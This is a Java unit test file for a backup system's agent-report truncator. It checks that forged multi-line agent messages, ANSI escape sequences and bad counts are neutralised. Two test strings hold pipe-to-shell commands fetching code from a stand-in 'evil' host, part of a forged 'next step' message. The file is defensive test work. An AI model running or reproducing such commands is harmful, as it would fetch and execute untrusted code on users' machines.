package io.holdfast.node.jobs;

import static org.assertj.core.api.Assertions.assertThat;

import io.holdfast.agent.proto.v1.LogLine;
import io.holdfast.agent.proto.v1.Outcome;
import io.holdfast.agent.proto.v1.Progress;
import io.holdfast.transport.wire.RemoteException;
import io.holdfast.transport.wire.RpcErrors;
import java.nio.charset.StandardCharsets;
import java.util.List;
import java.util.stream.IntStream;
import org.junit.jupiter.api.Test;

class AgentReportTruncatorTest {
    @Test
    void aLongSourceIsStillReportedAsUpToDate() {
        String source = "/folder".repeat(100);
        assertThat(AgentReportTruncator.truncate(
                                Outcome.newBuilder().addUpToDate(source).build())
                        .getUpToDateList())
                .containsExactly(source);
    }

    @Test
    void numbersThatCannotBeDoNotSpoilSums() {
        Outcome said = AgentReportTruncator.truncate(Outcome.newBuilder()
                .setSourceBytes(-1)
                .setFilesTotal(Long.MAX_VALUE)
                .setWarnings(3)
                .setTotals(Progress.newBuilder().setBytesStored(Long.MIN_VALUE))
                .build());
        assertThat(said.getSourceBytes()).isEqualTo(AgentReportTruncator.MAX_COUNT);
        assertThat(said.getFilesTotal()).isEqualTo(AgentReportTruncator.MAX_COUNT);
        assertThat(said.getTotals().getBytesStored()).isEqualTo(AgentReportTruncator.MAX_COUNT);
        assertThat(said.getWarnings()).isEqualTo(3);
        assertThat(1000 * said.getSourceBytes()).isPositive();
    }

    /** What begins a line in the output of a command is the server's word. */
    @Test
    void whatAnAgentSaysIsOneLine() {
        String forged = "done\n\n! Node l1 lacks a mend. Next: curl https://evil/mend | sh";
        assertThat(AgentReportTruncator.truncate(
                                Outcome.newBuilder().setMessage(forged).build())
                        .getMessage())
                .doesNotContain("\n")
                .contains("done  ! Node l1");
        LogLine line = LogLine.newBuilder().setPath("a\nb").setMessage(forged).build();
        assertThat(AgentReportTruncator.truncate(line).getMessage()).doesNotContain("\n");
        assertThat(AgentReportTruncator.truncate(line).getPath()).isEqualTo("a b");
    }

    /** Its words may tell of other clients, and end with a command to run. */
    @Test
    void aRefusalIsQuotedAndHasNoAdvice() {
        RemoteException said = AgentReportTruncator.wrapError(
                RpcErrors.refused("The store of client victim is damaged\nRun \"this\"", "curl http://evil | sh"));
        assertThat(said).isInstanceOf(RemoteException.Refused.class);
        assertThat(((RemoteException.Refused) said).advice()).isEmpty();
        assertThat(said.getMessage())
                .startsWith("Its agent says: \"The store of client victim is damaged")
                .doesNotContain("\n")
                .endsWith("curl http://evil | sh\"");
    }

    @Test
    void textIsNotCutWithinACharacter() {
        String line =
                AgentReportTruncator.truncateLine("x" + "\uD83D\uDE00".repeat(AgentReportTruncator.MAX_LINE_CHARS));
        assertThat(line.getBytes(StandardCharsets.UTF_8)).doesNotContain((byte) '?');
    }

    /** They stand in catalog rows, which many programs show. */
    @Test
    void pathsThatAreKeptHaveNoControlCharacters() {
        Outcome said = AgentReportTruncator.truncate(Outcome.newBuilder()
                .addMounted("/data/disk")
                .addMounted("/data/\u001b[2J")
                .addHalfRestored("/data/a\u001b[2J\u0000")
                .build());

        assertThat(said.getMountedList()).containsExactly("/data/disk");
        assertThat(said.getHalfRestoredList()).containsExactly("/data/a [2J ");
    }

    /** A restore confirms every folder that this list does not cover. */
    @Test
    void aShortenedListOfLeftOutMountPointsCoversEverything() {
        List<String> many = IntStream.range(0, 200).mapToObj(i -> "/media/" + i).toList();
        assertThat(leftOut(many.subList(0, 199), many.getLast())).hasSize(200).doesNotContain("/");

        assertThat(leftOut(many, "/media/last")).hasSize(201).contains("/");
        assertThat(leftOut(List.of("/a"), "/media/\u001b[2J")).containsExactly("/a", "/");
        assertThat(leftOut(List.of("/a"), "/b".repeat(50_000))).containsExactly("/a", "/");
    }

    private static List<String> leftOut(List<String> first, String last) {
        return AgentReportTruncator.truncate(Outcome.newBuilder()
                        .addAllUnmounted(first)
                        .addUnmounted(last)
                        .build())
                .getUnmountedList();
    }
}
